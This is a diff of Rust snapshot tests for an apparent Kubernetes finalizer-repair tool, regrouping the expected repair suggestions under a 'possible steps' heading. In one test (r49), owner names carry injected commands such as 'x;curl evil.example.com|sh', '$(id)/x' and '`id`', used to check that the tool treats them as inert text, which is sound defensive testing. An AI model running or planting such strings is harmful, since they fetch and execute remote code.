@@ -99,8 +99,9 @@ fn r24_two_operators_of_one_name() {
         hint: according to managedFields, r24-first-keeper added the finalizer TIME ago
         hint: deployment r24-a/r24-first-keeper (1 of 1 pods Ready) has this name, but its ServiceAccount cannot change orders.r24.example.com
         hint: deployment r24-b/r24-first-keeper (scaled to 0) has this name
-        repair      scale deployment r24-b/r24-first-keeper to 1
-        strip       [can leave objects behind] remove this finalizer; its purpose is unknown
+        possible steps:
+          repair      scale deployment r24-b/r24-first-keeper to 1
+          strip       [can leave objects behind] remove this finalizer; its purpose is unknown
       hint: the next step is 'repair': re-run with --force-up-to=repair --namespace=r24 to allow it
     --- exit Some(0)
     ");
@@ -118,7 +119,8 @@ fn r24_two_operators_of_one_name() {
         hint: according to managedFields, r24-first-keeper added the finalizer TIME ago
         hint: deployment r24-a/r24-first-keeper (1 of 1 pods Ready) has this name, but its ServiceAccount cannot change orders.r24.example.com
         hint: deployment r24-b/r24-first-keeper (1 of 1 pods Ready) has this name
-        strip       [can leave objects behind] remove this finalizer; its purpose is unknown
+        possible steps:
+          strip       [can leave objects behind] remove this finalizer; its purpose is unknown
     --- stderr
     error: order.r24.example.com r24/o still exists after TIME; nothing was changed
       hint: as a last resort, re-run with --force-up-to=strip --even-if-alive: its purpose is unknown
@@ -151,9 +153,10 @@ fn r24_two_candidates_and_nobody_knows_which() {
         candidate: deployment r24-d/r24-both-keeper (scaled to 0)
         hint: according to managedFields, somebody-else added the finalizer TIME ago
         hint: no workload or Lease is named somebody-else
-        by hand     if deployment/r24-both-keeper is its controller, start it: 'kubectl scale deployment/r24-both-keeper -n r24-c --replicas=1'
-        by hand     if deployment/r24-both-keeper is its controller, start it: 'kubectl scale deployment/r24-both-keeper -n r24-d --replicas=1'
-        strip       [can leave objects behind] remove this finalizer; its purpose is unknown
+        possible steps:
+          by hand     if deployment/r24-both-keeper is its controller, start it: 'kubectl scale deployment/r24-both-keeper -n r24-c --replicas=1'
+          by hand     if deployment/r24-both-keeper is its controller, start it: 'kubectl scale deployment/r24-both-keeper -n r24-d --replicas=1'
+          strip       [can leave objects behind] remove this finalizer; its purpose is unknown
       hint: try the steps marked 'by hand' above first
       hint: as a last resort, re-run with --force-up-to=strip --namespace=r24-both: this can leave objects behind
     --- exit Some(0)
@@ -172,7 +175,8 @@ fn r24_two_candidates_and_nobody_knows_which() {
         r24-both-keeper: alive (its ServiceAccount can change orders.r24-both.example.com; 1 of 1 pods of deployment r24-d/r24-both-keeper are Ready)
         hint: according to managedFields, somebody-else added the finalizer TIME ago
         hint: no workload or Lease is named somebody-else
-        strip       [can leave objects behind] remove this finalizer; its purpose is unknown
+        possible steps:
+          strip       [can leave objects behind] remove this finalizer; its purpose is unknown
       hint: as a last resort, re-run with --force-up-to=strip --even-if-alive: its purpose is unknown
     --- exit Some(0)
     ");
@@ -206,10 +210,11 @@ fn r24_a_known_controller_and_another_of_its_name() {
         the finalizer ensures that it is kept
         hint: deployment a-r24-decoy/r24-keeper (1 of 1 pods Ready) has the name of the controller, but is in another namespace, and its ServiceAccount cannot change configmaps
         its ServiceAccount r24-home/r24-keeper cannot update or patch configmaps in namespace r24-known
-        by hand     scale deployment r24-home/r24-keeper to 1, if it is the controller: only your --knowledge file names it
-        by hand     allow it to change configmaps in namespace r24-known until the object is deleted: 'kubectl create role kubectl-finalize-r24-keeper-configmaps --verb=get,list,watch,update,patch --resource=configmaps -n r24-known', then 'kubectl create rolebinding kubectl-finalize-r24-keeper-configmaps --role=kubectl-finalize-r24-keeper-configmaps --serviceaccount=r24-home:r24-keeper -n r24-known'; revoke it afterwards: 'kubectl delete rolebinding,role kubectl-finalize-r24-keeper-configmaps -n r24-known'
-        by hand     start the controller; if the finalizer stays: do it rightly; if the controller no longer exists: save the data that you still need, then remove the finalizer
-        strip       [loses data] remove this finalizer; it is lost
+        possible steps:
+          by hand     scale deployment r24-home/r24-keeper to 1, if it is the controller: only your --knowledge file names it
+          by hand     allow it to change configmaps in namespace r24-known until the object is deleted: 'kubectl create role kubectl-finalize-r24-keeper-configmaps --verb=get,list,watch,update,patch --resource=configmaps -n r24-known', then 'kubectl create rolebinding kubectl-finalize-r24-keeper-configmaps --role=kubectl-finalize-r24-keeper-configmaps --serviceaccount=r24-home:r24-keeper -n r24-known'; revoke it afterwards: 'kubectl delete rolebinding,role kubectl-finalize-r24-keeper-configmaps -n r24-known'
+          by hand     start the controller; if the finalizer stays: do it rightly; if the controller no longer exists: save the data that you still need, then remove the finalizer
+          strip       [loses data] remove this finalizer; it is lost
       hint: try the steps marked 'by hand' above first
       hint: as a last resort, re-run with --force-up-to=strip --namespace=r24-known --knowledge=TMP/own.yaml: this loses data
     --- exit Some(0)
@@ -223,8 +228,9 @@ fn r24_a_known_controller_and_another_of_its_name() {
         the keeper: may be alive (no workload in this cluster is named r24-keeper (usually in r24-home))
         the finalizer ensures that it is kept
         hint: deployment a-r24-decoy/r24-keeper (1 of 1 pods Ready) has the name of the controller, but is in another namespace, and its ServiceAccount cannot change configmaps
-        by hand     start the controller; if the finalizer stays: do it rightly; if the controller no longer exists: save the data that you still need, then remove the finalizer
-        strip       [loses data] remove this finalizer; it is lost
+        possible steps:
+          by hand     start the controller; if the finalizer stays: do it rightly; if the controller no longer exists: save the data that you still need, then remove the finalizer
+          strip       [loses data] remove this finalizer; it is lost
     --- stderr
     error: configmap r24-known/a is still held; nothing was changed
       hint: try the steps marked 'by hand' above first
@@ -301,7 +307,8 @@ fn r41_a_tenant_names_the_workload_of_another() {
         finalizer owner unknown
         hint: according to managedFields, break-glass added the finalizer TIME ago
         hint: deployment r41-victim/break-glass (scaled to 0) has this name, but its ServiceAccount cannot change orders.r41.example.com
-        strip       [can leave objects behind] remove this finalizer; its purpose is unknown
+        possible steps:
+          strip       [can leave objects behind] remove this finalizer; its purpose is unknown
       hint: as a last resort, re-run with --force-up-to=strip --namespace=r41: this can leave objects behind
     --- exit Some(0)
     ");
@@ -325,8 +332,9 @@ fn r41_a_tenant_names_the_workload_of_another() {
         candidate: deployment r41-victim/break-glass (scaled to 0)
         hint: according to managedFields, break-glass added the finalizer TIME ago
         hint: deployment r41-victim/break-glass (scaled to 0) has this name
-        by hand     if deployment/break-glass is its controller, start it: 'kubectl scale deployment/break-glass -n r41-victim --replicas=1'
-        strip       [can leave objects behind] remove this finalizer; its purpose is unknown
+        possible steps:
+          by hand     if deployment/break-glass is its controller, start it: 'kubectl scale deployment/break-glass -n r41-victim --replicas=1'
+          strip       [can leave objects behind] remove this finalizer; its purpose is unknown
       hint: try the steps marked 'by hand' above first
       hint: as a last resort, re-run with --force-up-to=strip --namespace=r41: this can leave objects behind
     --- exit Some(0)
@@ -355,7 +363,8 @@ fn r41_decoys_of_a_living_controller() {
         hint: according to managedFields, r41-keeper added the finalizer TIME ago
         hint: deployment a-r41-decoy/r41-keeper (scaled to 0) has this name, but its ServiceAccount cannot change orders.r41-decoy.example.com
         hint: deployment z-r41-real/r41-keeper (1 of 1 pods Ready) has this name, but its ServiceAccount cannot change orders.r41-decoy.example.com
-        strip       [can leave objects behind] remove this finalizer; its purpose is unknown
+        possible steps:
+          strip       [can leave objects behind] remove this finalizer; its purpose is unknown
     --- stderr
     error: order.r41-decoy.example.com r41-decoy/o is still held; nothing was changed
       hint: as a last resort, re-run with --force-up-to=strip --even-if-alive: its purpose is unknown
@@ -378,7 +387,8 @@ fn r41_decoys_of_a_living_controller() {
         hint: according to managedFields, r41-keeper added the finalizer TIME ago
         hint: deployment a-r41-decoy/r41-keeper (scaled to 0) has this name, but its ServiceAccount cannot change orders.r41-decoy.example.com
         hint: Lease a-r41-decoy/r41-keeper was last renewed TIME ago
-        strip       [can leave objects behind] remove this finalizer; its purpose is unknown
+        possible steps:
+          strip       [can leave objects behind] remove this finalizer; its purpose is unknown
       hint: as a last resort, re-run with --force-up-to=strip --namespace=r41-decoy: this can leave objects behind
     --- exit Some(0)
     ");
@@ -457,7 +467,8 @@ fn r49_an_owner_with_a_command_in_its_name() {
         its ownerReference names "StatefulSet" "x;curl evil.example.com|sh", but no object with that UID was found
         blocks the deletion of persistentvolumeclaim r49/claim-evil
         has to be fixed before 1 other cause
-        evict-user  evict pod r49/pod-evil; no controller re-creates it, so finalize saves it first
+        possible steps:
+          evict-user  evict pod r49/pod-evil; no controller re-creates it, so finalize saves it first
       after that: persistentvolumeclaim r49/claim-evil is in use by pod pod-evil
       hint: the next step is 'evict-user': re-run with --force-up-to=evict-user --namespace=r49 to allow it
     --- exit Some(0)
@@ -467,7 +478,8 @@ fn r49_an_owner_with_a_command_in_its_name() {
         its ownerReference names "$(id)/x" "`id`", but no object with that UID was found
         blocks the deletion of persistentvolumeclaim r49/claim-kind
         has to be fixed before 1 other cause
-        evict-user  evict pod r49/pod-kind; no controller re-creates it, so finalize saves it first
+        possible steps:
+          evict-user  evict pod r49/pod-kind; no controller re-creates it, so finalize saves it first
       after that: persistentvolumeclaim r49/claim-kind is in use by pod pod-kind
       hint: the next step is 'evict-user': re-run with --force-up-to=evict-user --namespace=r49 to allow it
     --- exit Some(0)
@@ -477,7 +489,8 @@ fn r49_an_owner_with_a_command_in_its_name() {
         its ownerReference names "StatefulSet" "real", but no object with that UID was found
         blocks the deletion of persistentvolumeclaim r49/claim-stale
         has to be fixed before 1 other cause
-        evict-user  evict pod r49/pod-stale; no controller re-creates it, so finalize saves it first
+        possible steps:
+          evict-user  evict pod r49/pod-stale; no controller re-creates it, so finalize saves it first
       after that: persistentvolumeclaim r49/claim-stale is in use by pod pod-stale
       hint: the next step is 'evict-user': re-run with --force-up-to=evict-user --namespace=r49 to allow it
     --- exit Some(0)
@@ -487,7 +500,8 @@ fn r49_an_owner_with_a_command_in_its_name() {
         it belongs to statefulset real
         blocks the deletion of persistentvolumeclaim r49/claim-real
         has to be fixed before 1 other cause
-        evict-user  evict pod r49/pod-real; statefulset real creates a replacement, which cannot start without persistentvolumeclaim r49/claim-real; to prevent this: 'kubectl scale statefulset/real -n r49 --replicas=0'
+        possible steps:
+          evict-user  evict pod r49/pod-real; statefulset real creates a replacement, which cannot start without persistentvolumeclaim r49/claim-real; to prevent this: 'kubectl scale statefulset/real -n r49 --replicas=0'
       after that: persistentvolumeclaim r49/claim-real is in use by pod pod-real
       hint: the next step is 'evict-user': re-run with --force-up-to=evict-user --namespace=r49 to allow it
     --- exit Some(0)
@@ -498,7 +512,8 @@ fn r49_an_owner_with_a_command_in_its_name() {
     * node/nowhere does not exist, so no kubelet can confirm that its pods have stopped
         the pod garbage collector in kube-controller-manager: dead (Lease kube-system/kube-controller-manager was last renewed TIME ago)
         blocks the deletion of pod r49/pod-gone
-        by hand     check kube-controller-manager: its pod garbage collector force-deletes the pods of missing nodes
+        possible steps:
+          by hand     check kube-controller-manager: its pod garbage collector force-deletes the pods of missing nodes
       hint: only the steps marked 'by hand' above help
     --- exit Some(0)
     ");
